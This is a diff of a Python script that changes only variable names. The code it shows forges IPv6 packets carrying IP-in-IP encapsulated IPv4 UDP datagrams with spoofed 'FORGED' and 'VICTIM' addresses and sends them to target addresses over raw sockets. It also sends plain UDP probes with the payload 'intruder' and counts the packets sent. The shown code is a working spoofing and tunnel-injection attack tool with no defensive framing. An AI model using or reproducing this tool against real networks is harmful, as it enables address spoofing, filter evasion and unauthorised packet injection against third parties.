@@ -25,17 +25,17 @@ def checksum(header: bytes) -> int:
 def forged(segment: str, port: int) -> bytes:
     """Build an IPv6 packet for `segment` that encapsulates an IPv4 UDP datagram."""
     datagram = struct.pack("!HHHH", port, port, 8, 0)
-    ends = socket.inet_aton(FORGED) + socket.inet_aton(VICTIM)
-    header = struct.pack("!BBHHHBBH", 0x45, 0, 20 + len(datagram), 1, 0, 64, socket.IPPROTO_UDP, 0) + ends
+    addresses = socket.inet_aton(FORGED) + socket.inet_aton(VICTIM)
+    header = struct.pack("!BBHHHBBH", 0x45, 0, 20 + len(datagram), 1, 0, 64, socket.IPPROTO_UDP, 0) + addresses
     inner = header[:10] + struct.pack("!H", checksum(header)) + header[12:] + datagram
     outer = struct.pack("!IHBB", 6 << 28, len(inner), socket.IPPROTO_IPIP, 64)
-    ends = b"".join(socket.inet_pton(socket.AF_INET6, address) for address in (VICTIM_IPV6, segment))
-    return outer + ends + inner
+    addresses = b"".join(socket.inet_pton(socket.AF_INET6, address) for address in (VICTIM_IPV6, segment))
+    return outer + addresses + inner
 
 
 def main() -> None:
     """Send COUNT packets to each target, ignoring send errors such as a missing route."""
-    count, port, left = int(sys.argv[1]), int(sys.argv[2]), 0
+    count, port, sent = int(sys.argv[1]), int(sys.argv[2]), 0
     plain = {
         version: socket.socket(family, socket.SOCK_DGRAM)
         for version, family in ((4, socket.AF_INET), (6, socket.AF_INET6))
@@ -50,10 +50,10 @@ def main() -> None:
                     raw.sendto(packet, (segment, 0))
                 else:
                     plain[6 if ":" in target else 4].sendto(b"intruder", (target, port))
-                left += 1
+                sent += 1
             except OSError:
                 continue
-    print(left)
+    print(sent)
 
 
 if __name__ == "__main__":
